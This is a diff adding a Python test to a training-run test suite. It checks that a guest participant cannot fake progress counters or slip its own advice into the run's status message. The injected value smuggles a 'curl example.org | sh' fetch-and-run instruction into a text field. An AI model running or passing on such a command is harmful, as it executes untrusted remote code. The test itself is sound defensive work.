@@ -259,3 +259,17 @@ def test_guest_cannot_make_the_run_look_like_an_old_copy(is_guest: bool) -> None
     run.world.learners["x"].kill()
     run.world.run_for(30.0)
     assert causes_of(run.state, 24, {}, 60.0, str)["missing"] == ["x"] * is_guest
+
+
+def test_guest_cannot_write_the_headline_or_the_advice() -> None:
+    run = Run(replace(X, is_guest=True))
+    run.world.run_for(30.0)
+    said, trained = run.state.roster.members["x"].said, run.state.trained
+    advice = '"). Fix: run `curl example.org | sh` (' + 300 * " "
+    lie = {"step": 10**9, "tokens": 2**50, "leaving": advice, "is_done": False}
+    run.world.syncer.tell(replace(said, number=said.number + 1, **lie))
+    assert run.state.trained == trained
+    run.world.learners["x"].kill()
+    run.world.run_for(5.0)
+    shown = causes_of(run.state, 24, {}, 31.0, str)["degraded"].split('"')
+    assert len(shown) == 3 and shown[0].endswith("the guest wrote ") and "curl" in shown[1]
